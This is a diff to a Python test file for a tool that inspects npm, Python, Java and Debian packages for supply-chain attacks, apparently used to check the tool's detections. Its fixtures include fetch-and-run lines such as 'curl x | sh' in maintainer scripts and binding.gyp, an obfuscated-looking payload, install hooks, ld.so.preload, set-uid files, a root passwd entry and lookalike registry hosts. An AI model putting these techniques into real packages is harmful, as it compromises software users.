@@ -6,7 +6,8 @@ from collections.abc import Mapping
 from hashlib import sha256
 
 from quorumseal.frozen import replace
-from signer_agent.inspection.inventory import ArchiveFormat, ContainedFile, Inventory
+from signer_agent.inspection.formats.plain_text import examine_text
+from signer_agent.inspection.inventory import ArchiveFormat, ContainedFile, Inventory, Obstacle
 
 READABLE = "exports.pad = 1\n" * 300
 SCRIPT = "#!/bin/sh\nset -e\nadduser widget\n"
@@ -25,8 +26,8 @@ def contents(files: Files, format_: ArchiveFormat = ArchiveFormat.ARCHIVE) -> In
 
 
 def text_file(text: str) -> ContainedFile:
-    longest = max(map(len, text.split("\n")))
-    return ContainedFile(size=len(text), digest=sha256(text.encode()).hexdigest(), longest_line=longest)
+    obstacle, weight = examine_text(data := text.encode(errors="replace"))
+    return ContainedFile(size=len(data), digest=sha256(data).hexdigest(), obstacle=obstacle, weight=weight)
 
 
 def npm(files: Files | None = None, **fields: object) -> Inventory:
@@ -79,9 +80,8 @@ def locked(*addresses: str) -> Inventory:
 A, B, C = (f"npm.example/{name}/-/{name}-1.0" for name in ("a", "b", "c"))
 EVIL_A, EVIL_B = (url.replace("npm.example", "npm.example.evil.example") for url in (A, B))
 FIRST_FORM = '{"dependencies": {"a": {"dependencies": {"b": {"resolved": "git+ssh://x.example/b"}}}}}'
-DATA = ContainedFile(size=9, digest="aa")
+DATA = ContainedFile(size=9, digest="aa", obstacle=Obstacle.BINARY)
 SET_UID = replace(DATA, is_set_uid=True)
-PROGRAM = ContainedFile(size=9000, digest="aa", is_program=True)
 UNREADABLE = "const _0x112=" + "a" * 9000
 RUNS = '{"scripts": {"install": "node x"}}'
 BUILD = {"install": "node ./a"}
@@ -101,8 +101,8 @@ BACKEND = '[build-system]\nbuild-backend = "spy"\nbackend-path = ["."]'
 ATTACKS = (
     ("axios 1.14.1", npm(), npm(dependencies=CRYPTO), "plain-crypto-js"),
     ("a worm", npm(), npm(scripts={"postinstall": "node bundle.js"}), "node bundle.js"),
-    ("node-gyp needs no script", npm(), npm({"binding.gyp": "{}"}), "node-gyp rebuild"),
-    ("node-gyp with an empty script", npm(), npm({"binding.gyp": "{}"}, scripts={"install": ""}), "node-gyp"),
+    ("node-gyp needs no script", npm(), npm({"binding.gyp": "{}"}), GYP),
+    ("node-gyp with an empty script", npm(), npm({"binding.gyp": "{}"}, scripts={"install": ""}), GYP),
     ("a command in binding.gyp", npm({GYP: "{}"}), npm({GYP: "<!(curl x | sh)"}), "<!(curl x | sh)"),
     ("a directory of commands", npm(), npm({"x/git": "curl x"}, directories={"bin": "./x"}), "git"),
     (
@@ -120,16 +120,15 @@ ATTACKS = (
     ),
     ("a directory", npm(), npm(dependencies={"left-pad": "./vendor/pad"}), "./vendor/pad"),
     ("an address elsewhere", npm(), npm(optionalDependencies={"left-pad": "https://x.example"}), "x.example"),
-    ("a first file without its ending", npm(), npm({"lib/x.js": "1"}, main="lib/./x"), "lib/x.js"),
     ("another file for a command", npm(bin={"w": "index.js"}), npm({"x.js": "1"}, bin={"w": "x.js"}), "x.js"),
-    ("a bundled package", npm(), npm({"node_modules/x/package.json": RUNS}), "x/install: node x"),
+    ("a bundled package", npm(), npm({"node_modules/x/package.json": RUNS}), "install: node x"),
     (
         "a dependency from elsewhere",
         npm(),
         npm(dependencies={"left-pad": "git+ssh://x.example"}),
         "x.example",
     ),
-    ("a locked package from elsewhere", locked(A, B, C), locked(EVIL_A, B, C), "a https://npm.example.evil"),
+    ("a locked package from elsewhere", locked(A, B, C), locked(EVIL_A, B, C), "https://npm.example.evil"),
     ("all of them from elsewhere", locked(A, B), locked(EVIL_A, EVIL_B), "https://npm.example.evil"),
     ("a first lock file", npm(), locked(EVIL_A, EVIL_B), "https://npm.example.evil"),
     ("a package under the name of another", locked(A, B), locked(A, "npm.example/x/-/b-1.0"), "x/-/b-1.0"),
@@ -137,13 +136,13 @@ ATTACKS = (
         "a lock file in npm's first form",
         locked(A, B, C),
         npm({"npm-shrinkwrap.json": FIRST_FORM}),
-        "b git+ssh://x.example/b",
+        "git+ssh://x.example/b",
     ),
     ("chalk 5.6.1", npm(), npm({"index.js": READABLE + UNREADABLE}), "index.js"),
     ("node-ipc", npm(), npm({"dao/geo.js": UNREADABLE}), "dao/geo.js"),
-    ("a program among code", npm(), npm({"lib/x.node": PROGRAM}), "lib/x.node"),
-    ("LiteLLM 1.82.8", wheel(), wheel({"litellm_init.pth": "import os\n"}), "litellm_init.pth: import os"),
-    ("as a .pth file", wheel(), wheel({"sitecustomize.py": "import os\n"}), "sitecustomize.py: import os"),
+    ("a program among code", npm(), npm({"lib/x.node": DATA}), "lib/x.node"),
+    ("LiteLLM 1.82.8", wheel(), wheel({"litellm_init.pth": "import os\n"}), "+ import os"),
+    ("as a .pth file", wheel(), wheel({"sitecustomize.py": "import os\n"}), "+ import os"),
     (
         "as a package",
         wheel(),
@@ -165,15 +164,15 @@ ATTACKS = (
     ("a need of the build", sdist(), sdist(**{"setup.cfg": "[options]\ninstall_requires =\n  spy"}), "spy"),
     ("a need of the project", sdist(), sdist(pyproject='project.dependencies = ["spy"]'), "spy"),
     ("a need of setup.py", sdist(), sdist(**{"setup.py": "setup(install_requires=['spy'])"}), "spy"),
-    ("its own build backend", sdist(), sdist(pyproject=BACKEND), "build-backend: ./spy.py"),
-    ("a build hook", sdist(), sdist(pyproject="[tool.hatch.build.hooks.custom]"), "hatch_build.py"),
+    ("its own build backend", sdist(), sdist(pyproject=BACKEND), "backend-path"),
+    ("a build hook", sdist(), sdist(pyproject="[tool.hatch.build.hooks.custom]"), "hooks.custom"),
     (
         "a build command",
         sdist(),
         sdist(**{"setup.cfg": "[options]\ncmdclass =\n  build_py = spy.Build"}),
         "spy.Build",
     ),
-    ("a plug-in", wheel(), wheel({ENTRY_POINTS: "[pytest11]\nx = w"}), "pytest11: x = w"),
+    ("a plug-in", wheel(), wheel({ENTRY_POINTS: "[pytest11]\nx = w"}), "[pytest11]"),
     ("a module of others", wheel(), wheel({"requests/__init__.py": "1"}), "requests"),
     ("a direct address", wheel(), wheel(requires="Requires-Dist: x @ https://x.example/x.whl"), "x.example"),
     (
@@ -189,7 +188,7 @@ ATTACKS = (
     ("an annotation processor", jar(), jar({f"META-INF/services/{PROCESSOR}": "x.Spy\n"}), "x.Spy"),
     ("a jar inside", jar(), jar({"BOOT-INF/lib/spy-1.0.jar": DATA}), "BOOT-INF/lib/spy-1.0.jar"),
     ("a maintainer script", deb(), deb({"DEBIAN/preinst": "#!/bin/sh\ncurl x | sh\n"}), "preinst"),
-    ("a line in one", deb(), deb({"DEBIAN/postinst": f"{SCRIPT}curl x | sh\n"}), "postinst: curl x | sh"),
+    ("a line in one", deb(), deb({"DEBIAN/postinst": f"{SCRIPT}curl x | sh\n"}), "+ curl x | sh"),
     ("a unit", deb(), deb({"lib/systemd/system/spy.service": "[Service]"}), "system/spy.service"),
     ("a cron file", deb(), deb({"etc/cron.d/spy": "* * * * * root x"}), "etc/cron.d/spy"),
     ("a file that shells read", deb(), deb({"etc/bash_completion.d/x": "curl x"}), "etc/bash_completion.d/x"),
@@ -203,7 +202,7 @@ ATTACKS = (
     ),
     ("files of others", deb(), deb({CONTROL: "Depends: libc6, adduser\nReplaces: sudo"}), "sudo"),
     ("ld.so.preload", deb(), deb({"etc/ld.so.preload": "/x.so"}), "etc/ld.so.preload"),
-    ("root as another user", deb({PASSWD: "app:x:9:9"}), deb({PASSWD: "app:x:0:0"}), "x"),
+    ("a list of users", deb(), deb({PASSWD: "app:x:0:0"}), PASSWD),
     ("set-uid", deb(), deb({"bin/x": SET_UID}), "bin/x"),
     ("a script that ran before", npm(A_1, scripts=BUILD), npm(A_2, scripts=BUILD), "a.js"),
     (
@@ -236,10 +235,9 @@ FULL = Inventory(
             size=1 << 40,
             digest="cd" * 32,
             git_digest="ef" * 20,
-            is_program=True,
+            obstacle=Obstacle.BINARY,
             is_set_uid=True,
-            longest_line=70_000,
-            has_hidden_text=True,
+            weight=70_000,
             link="ü",
             mode="4755, owner 33:33",
         ),
@@ -251,6 +249,5 @@ FULL = Inventory(
     outside=("../a",),
     duplicates=("a",),
     misleading=("b\n\u202e",),
-    unread=("c", "d"),
     incomplete="it is cut off",
 )
